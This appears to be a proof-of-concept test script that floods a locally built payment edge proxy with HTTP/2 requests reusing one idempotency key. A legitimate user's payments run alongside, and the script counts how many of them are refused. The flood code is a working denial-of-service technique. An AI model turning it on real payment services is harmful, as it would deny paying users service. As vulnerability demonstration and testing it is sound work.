#!/usr/bin/env python3
"""A stranger with no login has half or more of the payments at an edge refused, by sending one key 5,000 times a second.

The backend answers him 401 after 20 ms, which frees the key, so his copies take turns and wait for each other. Each holds one of
the edge's 8,192 places for `running_wait`. Settings are default. The control sends as many requests, and gets 404, which is stored.
Needs the Python package h2.
"""

import asyncio
import collections
import ssl
import threading
import time

from common import *

RATE, SECONDS = 5000, 14


async def flood(edge):
    import h2.connection

    context, value = ssl.create_default_context(cafile=CA), key()
    context.set_alpn_protocols(["h2"])
    head = [
        (":method", "POST"),
        (":scheme", "https"),
        (":authority", "localhost"),
        (":path", "/"),
        ("idempotency-key", value),
    ]
    connection = h2.connection.H2Connection()
    connection.initiate_connection()
    for stream in range(1, 200, 2):
        connection.send_headers(stream, head, end_stream=True)
    hundred, peers, began = connection.data_to_send(), [], time.monotonic()
    for turn in range(RATE * SECONDS // 100):
        await asyncio.sleep(began + turn * 100 / RATE - time.monotonic())
        _, peer = await asyncio.open_connection("127.0.0.1", edge.port, ssl=context, server_hostname="localhost")
        peer.write(hundred)
        peers.append(peer)
    print(f"the stranger sent {len(hundred) * RATE // 100_000} KB a second, handshakes aside")
    [peer.transport.abort() for peer in peers]


def shows():
    def answer(request):
        time.sleep(0.02)
        return reply(201 if "authorization" in request.headers else 404 if CONTROL else 401)

    edge, answers = Edge(Backend(answer)), collections.Counter()

    def pay():
        time.sleep(5)
        for _ in range(20):
            got = curl(
                edge.url + "/pay",
                "-m",
                "30",
                "-H",
                f"idempotency-key: {key()}",
                "-H",
                "authorization: Bearer ann",
                "-d",
                "{}",
            )
            answers[got.status, got.body.split(b":")[0].decode()] += 1
            time.sleep(0.3)

    (payer := threading.Thread(target=pay)).start()
    asyncio.run(flood(edge))
    payer.join()
    print("another user's payments:", dict(answers))
    return any(status != 201 for status, _ in answers)


main(shows)
